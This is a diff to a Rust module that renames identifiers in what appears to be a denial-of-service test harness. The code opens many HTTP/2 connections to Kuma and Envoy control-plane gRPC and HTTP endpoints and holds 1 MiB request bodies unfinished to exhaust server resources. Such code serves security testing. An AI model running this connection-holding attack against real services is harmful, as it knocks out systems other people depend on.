@@ -3,11 +3,11 @@
 use bytes::Bytes;
 use http::Method;
 
-use super::{Connection, HeldConnections};
+use super::{AttackConnection, HeldConnections};
 use crate::raw_client::{Http2Client, Port, grpc_frame, unfinished_body};
 use crate::targets::Targets;
 
-const LENGTH: usize = 1 << 20;
+const MESSAGE_BYTES: usize = 1 << 20;
 
 pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
     let rpcs: [(&Port, &str); 3] = [
@@ -20,22 +20,22 @@ pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
             "/kuma.mesh.v1alpha1.KDSSyncService/ZoneToGlobalSync",
         ),
         (
-            &targets.proxies,
+            &targets.xds,
             "/envoy.service.discovery.v3.AggregatedDiscoveryService/DeltaAggregatedResources",
         ),
     ];
     let routes: [(&Port, Method, &str); 3] = [
-        (&targets.proxies, Method::POST, "/bootstrap"),
-        (&targets.global, Method::PUT, "/torii/resources"),
-        (&targets.zone, Method::PUT, "/torii/resources"),
+        (&targets.xds, Method::POST, "/bootstrap"),
+        (&targets.global_api, Method::PUT, "/torii/resources"),
+        (&targets.zone_api, Method::PUT, "/torii/resources"),
     ];
-    let body = Bytes::from(vec![b' '; LENGTH]);
+    let body = Bytes::from(vec![b' '; MESSAGE_BYTES]);
     let mut held = HeldConnections::default();
     let per_endpoint = count / (rpcs.len() + routes.len());
     for (number, (port, path)) in rpcs.into_iter().enumerate() {
         let request = |connection: &Http2Client| {
             let request = connection.grpc_request(path).header("client-id", "east");
-            request.body(unfinished_body(grpc_frame(&body, LENGTH + 100)))
+            request.body(unfinished_body(grpc_frame(&body, MESSAGE_BYTES + 100)))
         };
         hold_requests(
             &mut held,
@@ -75,5 +75,5 @@ pub(super) async fn hold_requests(
         let response = connection.send(request(&connection).unwrap());
         held.requests.push(Box::new(response));
     }
-    held.add(Connection::Http2(connection));
+    held.add(AttackConnection::Http2(connection));
 }
